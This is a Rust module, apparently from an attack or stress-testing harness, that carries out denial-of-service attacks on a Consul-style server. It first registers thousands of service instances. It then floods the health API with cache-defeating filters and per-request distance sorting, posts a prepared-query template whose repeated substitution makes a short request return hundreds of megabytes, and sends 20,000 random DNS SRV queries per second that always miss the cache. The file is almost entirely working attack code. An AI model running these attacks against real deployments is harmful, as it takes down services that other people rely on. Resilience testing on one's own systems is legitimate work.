//! Attacks with queries that are cheap to send and expensive to serve.

use std::net::{SocketAddr, UdpSocket};
use std::time::Duration;

use anyhow::{Context, Result, ensure};
use serde_json::{Value, json};

use super::AttackTarget;
use super::target::address;
use crate::http::Request;

/// Number of concurrent clients that send unique queries.
const CLIENTS: u8 = 16;
/// Repetitions in the prepared query template, which bring the definition just below the size limit.
const REPETITIONS: usize = 36_000;
/// Length of the name that is repeated.
const NAME_BYTES: usize = 12_000;
/// Instances on each node of the large service.
const PER_NODE: usize = 1000;
/// Maximum number of operations in a transaction.
const OPERATIONS_MAX: usize = 64;
/// Timeout for each request that sets up an attack.
const PREPARE_LIMIT: Duration = Duration::from_secs(30);

/// Registers `instances` of the service `large`.
pub fn load_service(http: SocketAddr, instances: usize) -> Result<()> {
    let nodes: Vec<_> = (0..instances.div_ceil(PER_NODE)).map(node).collect();
    let services: Vec<_> = (0..instances).map(instance).collect();
    nodes.chunks(OPERATIONS_MAX).try_for_each(|operations| transact(http, operations))?;
    let chunks: Vec<_> = services.chunks(OPERATIONS_MAX).collect();
    std::thread::scope(|scope| {
        let loaders = chunks.chunks(chunks.len().div_ceil(usize::from(CLIENTS)).max(1));
        let loaders: Vec<_> = loaders
            .map(|part| scope.spawn(|| part.iter().try_for_each(|operations| transact(http, operations))))
            .collect();
        loaders.into_iter().try_for_each(|loader| loader.join().ok().context("a loader panicked")?)
    })
}

/// Sends unique filters that match almost nothing.
pub(super) fn filters(target: &AttackTarget) -> Result<u64> {
    Ok(target.run_clients(CLIENTS, |client, iteration| {
        let filter = format!("Service.Port==1%20or%20Service.Meta.version==%22{iteration}%22");
        target.send_request(client, "GET", &format!("/v1/health/service/large?stale&filter={filter}"), b"")
    }))
}

/// Requests all instances, sorted by distance from a different node each time.
pub(super) fn orders(target: &AttackTarget) -> Result<u64> {
    Ok(target.run_clients(CLIENTS, |client, iteration| {
        target.send_request(client, "GET", &format!("/v1/health/service/large?stale&near=node-{iteration}"), b"")
    }))
}

/// Sends a short request whose response would be hundreds of megabytes.
pub(super) fn template(target: &AttackTarget) -> Result<u64> {
    let query = json!({
        "Name": "", "Template": {"Type": "name_prefix_match", "Regexp": "^(.*)$"},
        "Service": {"Service": "${match(1)}".repeat(REPETITIONS)},
    });
    let create = Request::new("POST", "/v1/query").body(query.to_string());
    create.send_within(target.http, PREPARE_LIMIT)?;
    // Execute the query even if the server rejected its definition.
    let name = "a".repeat(NAME_BYTES);
    Ok(target.run_clients(1, |client, _| target.send_request(client, "GET", &format!("/v1/query/{name}/execute"), b"")))
}

/// Queries unique names, which always miss the cache.
pub(super) fn random_names(target: &AttackTarget) -> Result<u64> {
    let socket = UdpSocket::bind((address(0), 0))?;
    socket.connect(target.dns)?;
    Ok(target.repeat_at_rate(20_000, u64::MAX, |iteration| {
        // A full buffer drops queries, as a network would.
        let _ = socket.send(&question(iteration));
    }))
}

/// An SRV question for a service that does not exist.
fn question(iteration: u64) -> Vec<u8> {
    let name = format!("{:016x}", iteration.wrapping_mul(0x9e37_79b9_7f4a_7c15));
    let mut message = vec![(iteration >> 8) as u8, iteration as u8, 1, 0, 0, 1, 0, 0, 0, 0, 0, 0];
    for label in [name.as_str(), "service", "consul"] {
        message.push(label.len() as u8);
        message.extend_from_slice(label.as_bytes());
    }
    message.extend_from_slice(&[0, 0, 33, 0, 1]);
    message
}

fn node(number: usize) -> Value {
    let address = format!("10.0.{}.{}", number / 250, number % 250 + 1);
    json!({"Node": {"Verb": "set", "Node": {"Node": format!("large-{number}"), "Address": address}}})
}

fn instance(number: usize) -> Value {
    let service = json!({
        "ID": format!("large-{number}"), "Service": "large", "Port": 1024 + number % 60_000,
        "Tags": ["v1", "primary"], "Meta": {"version": "1.4.2"},
    });
    json!({"Service": {"Verb": "set", "Node": format!("large-{}", number / PER_NODE), "Service": service}})
}

fn transact(http: SocketAddr, operations: &[Value]) -> Result<()> {
    let body = serde_json::to_vec(operations)?;
    let answer = Request::new("PUT", "/v1/txn").body(body).send_within(http, PREPARE_LIMIT)?;
    ensure!(answer.status == 200, "loading the large service returned {}: {}", answer.status, answer.text());
    Ok(())
}
